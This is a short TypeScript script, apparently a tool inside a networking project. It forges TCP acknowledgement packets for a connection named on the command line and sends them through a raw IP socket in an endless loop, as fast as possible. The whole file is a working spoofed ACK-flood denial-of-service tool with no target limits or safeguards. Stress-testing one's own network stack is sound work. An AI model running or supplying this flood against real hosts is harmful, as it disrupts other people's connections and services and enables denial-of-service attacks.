/** Sends acknowledgements in the name of one TCP connection, as fast as it can, until it is ended. */

import { parseIpAddress } from "../../../src/core/flow/address.ts";
import { buildTcpPacket, tcpFlags } from "../../../src/host/dataplane/packets/packet.ts";
import { RawIpSocket } from "../../../src/host/kernel/sockets/raw-socket.ts";

const [from = "", fromPort, to = "", toPort] = process.argv.slice(2);
const [source, destination] = [parseIpAddress(from), parseIpAddress(to)];
if (source === undefined || destination === undefined) throw new Error("usage: flood.ts ADDRESS PORT ADDRESS PORT");
const ends = { source, destination, sourcePort: Number(fromPort), destinationPort: Number(toPort) };
const payload = new Uint8Array();
const packet = buildTcpPacket({ ...ends, sequence: 1, acknowledgement: 1, flags: tcpFlags.ack, payload });
using socket = new RawIpSocket();
for (;;) socket.send(packet, destination);
